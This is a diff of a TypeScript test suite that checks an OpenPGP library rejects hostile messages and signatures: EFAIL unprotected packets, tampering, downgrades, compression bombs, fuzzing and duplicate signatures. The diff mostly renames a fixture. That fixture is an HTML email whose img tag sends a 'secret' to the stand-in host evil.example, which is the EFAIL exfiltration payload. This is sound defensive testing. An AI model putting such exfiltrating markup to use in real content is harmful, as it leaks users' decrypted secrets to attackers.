@@ -31,7 +31,7 @@ import {
   trustedKey,
 } from '#test/support/node/formats/crypto/openpgp/our-side.ts';
 
-const MAIL = Buffer.from('Content-Type: text/html\r\n\r\n<img src="http://evil.example/?secret">\r\n');
+const PLAINTEXT = Buffer.from('Content-Type: text/html\r\n\r\n<img src="http://evil.example/?secret">\r\n');
 const KEY = { data: new Uint8Array(randomBytes(32)), algorithm: 'aes256' } as const;
 
 const literalPacket = (content: Uint8Array): Buffer =>
@@ -83,14 +83,16 @@ describe('a hostile OpenPGP message', () => {
   }
 
   it('without integrity protection is never released (EFAIL)', async () => {
-    const layer = assertNotDecrypted(await decrypt(await encryptPacket(literalPacket(MAIL), 'unprotected')));
+    const layer = assertNotDecrypted(
+      await decrypt(await encryptPacket(literalPacket(PLAINTEXT), 'unprotected')),
+    );
     assert.ok(layer.kind === 'encrypted');
     assert.equal(layer.outcome, 'failed');
     assert.ok(!layer.authenticated);
   });
 
   it('with one byte changed anywhere in its data is never released', async () => {
-    const intact = await encryptPacket(literalPacket(MAIL));
+    const intact = await encryptPacket(literalPacket(PLAINTEXT));
     assert.equal((await decrypt(intact)).kind, 'opened');
     for (const offsetFromEnd of [1, 10, 21, 22, 23, 40, 60, 100]) {
       const altered = Buffer.from(intact);
@@ -101,7 +103,7 @@ describe('a hostile OpenPGP message', () => {
   });
 
   it('turned from protected to unprotected by its packet tag is not released', async () => {
-    const intact = await encryptPacket(literalPacket(MAIL));
+    const intact = await encryptPacket(literalPacket(PLAINTEXT));
     const body = intact.subarray(sessionKeyPackets.length + 7);
     assertNotDecrypted(
       await decrypt(Buffer.concat([sessionKeyPackets, packet(TAG.symmetricallyEncrypted, body)])),
@@ -109,7 +111,7 @@ describe('a hostile OpenPGP message', () => {
   });
 
   it('with a session key packet that does not decrypt fails like a damaged one', async () => {
-    const intact = await encryptPacket(literalPacket(MAIL));
+    const intact = await encryptPacket(literalPacket(PLAINTEXT));
     const altered = Buffer.from(intact);
     altered[100] = (altered[100] as number) ^ 1; // in the RSA block
     const damaged = Buffer.from(intact);
@@ -125,17 +127,17 @@ describe('a hostile OpenPGP message', () => {
     );
     const budget = { remainingBytes: 4_000_000 };
     const message = await encryptPacket(bomb);
-    const opened = await decryptOpenPgp({ ...ourSide.opening(ourKey, [], budget), message });
-    assert.equal(opened.kind, 'opened');
+    const first = await decryptOpenPgp({ ...ourSide.opening(ourKey, [], budget), message });
+    assert.equal(first.kind, 'opened');
     assert.ok(budget.remainingBytes < 1_000_000);
-    const again = await decryptOpenPgp({ ...ourSide.opening(ourKey, [], budget), message });
-    assert.equal(again.kind, 'not-opened');
+    const second = await decryptOpenPgp({ ...ourSide.opening(ourKey, [], budget), message });
+    assert.equal(second.kind, 'not-opened');
   });
 
   it('cannot nest compression, encryption, or several contents', async () => {
     const buildCompressed = (inside: Uint8Array): Buffer =>
       packet(TAG.compressed, Buffer.from([enums.compression.zip]), deflateRawSync(inside));
-    const literal = literalPacket(MAIL);
+    const literal = literalPacket(PLAINTEXT);
     assertNotDecrypted(await decrypt(await encryptPacket(buildCompressed(buildCompressed(literal)))));
     assertNotDecrypted(await decrypt(await encryptPacket(buildCompressed(await encryptPacket(literal)))));
     assertNotDecrypted(await decrypt(await encryptPacket(await encryptPacket(literal))));
@@ -147,13 +149,13 @@ describe('a hostile OpenPGP message', () => {
   });
 
   it('with data after the encrypted packet is not released', async () => {
-    const intact = await encryptPacket(literalPacket(MAIL));
+    const intact = await encryptPacket(literalPacket(PLAINTEXT));
     assertNotDecrypted(await decrypt(Buffer.concat([intact, literalPacket(Buffer.from('more'))])));
     assertNotDecrypted(await decrypt(Buffer.concat([intact, intact])));
   });
 
   it('that is mutated or random never throws, and never yields altered content (fuzz)', async () => {
-    const intact = await encryptPacket(literalPacket(MAIL));
+    const intact = await encryptPacket(literalPacket(PLAINTEXT));
     const changes = fc.array(fc.tuple(fc.nat(intact.length - 1), fc.nat(255)), {
       minLength: 1,
       maxLength: 4,
@@ -164,7 +166,7 @@ describe('a hostile OpenPGP message', () => {
         for (const [offset, value] of list) altered[offset] = value;
         const result = await decrypt(altered);
         // Unauthenticated parts (packet headers, key IDs) may change without affecting the content.
-        if (result.kind === 'opened') assert.deepEqual(Buffer.from(result.content), MAIL);
+        if (result.kind === 'opened') assert.deepEqual(Buffer.from(result.content), PLAINTEXT);
       }),
       { numRuns: 300, seed: 9580 },
     );
@@ -192,7 +194,7 @@ describe('a hostile OpenPGP signature', () => {
   let ourSide: OurSide;
   let ourKey: OurKey;
   let evesKey: PrivateKey;
-  const request = { content: MAIL, atMs: Date.now(), whole: true };
+  const request = { content: PLAINTEXT, atMs: Date.now(), whole: true };
   before(async () => {
     ourSide = await OurSide.start();
     ourKey = await ourSide.make('curve25519');
@@ -203,13 +205,13 @@ describe('a hostile OpenPGP signature', () => {
   });
   after(() => ourSide.gateway.stop());
 
-  const signature = async (content = MAIL) =>
+  const signature = async (content = PLAINTEXT) =>
     (await signDetached(content, ourSide.signer(ourKey), Date.now())).signature;
-  const binarySignature = async (content = MAIL): Promise<Buffer> =>
+  const binarySignature = async (content = PLAINTEXT): Promise<Buffer> =>
     readArmour(await signature(content))[0]?.binary as Buffer;
 
   it('is not verified if it comes with a second signature, whichever of them is correct', async () => {
-    const message = await createMessage({ binary: new Uint8Array(MAIL) });
+    const message = await createMessage({ binary: new Uint8Array(PLAINTEXT) });
     const eve = await sign({ message, signingKeys: evesKey, detached: true, format: 'binary' });
     const keys = [trustedKey(ourKey.publicKey), trustedKey(evesKey.toPublic().write())];
     for (const pair of [
@@ -257,7 +259,7 @@ describe('a hostile OpenPGP signature', () => {
     const invalidSignatures = [
       Buffer.alloc(0),
       Buffer.from('no packets'),
-      literalPacket(MAIL),
+      literalPacket(PLAINTEXT),
       Buffer.alloc(1_000_000, 0x88),
     ];
     for (const invalidSignature of invalidSignatures) {
@@ -274,7 +276,7 @@ describe('a hostile OpenPGP signature', () => {
       date: new Date(Date.now() - 7200_000),
       format: 'object',
     });
-    const message = await createMessage({ binary: new Uint8Array(MAIL) });
+    const message = await createMessage({ binary: new Uint8Array(PLAINTEXT) });
     const whileValid = new Date(Date.now() - 7000_000);
     const detached = (await sign({
       message,
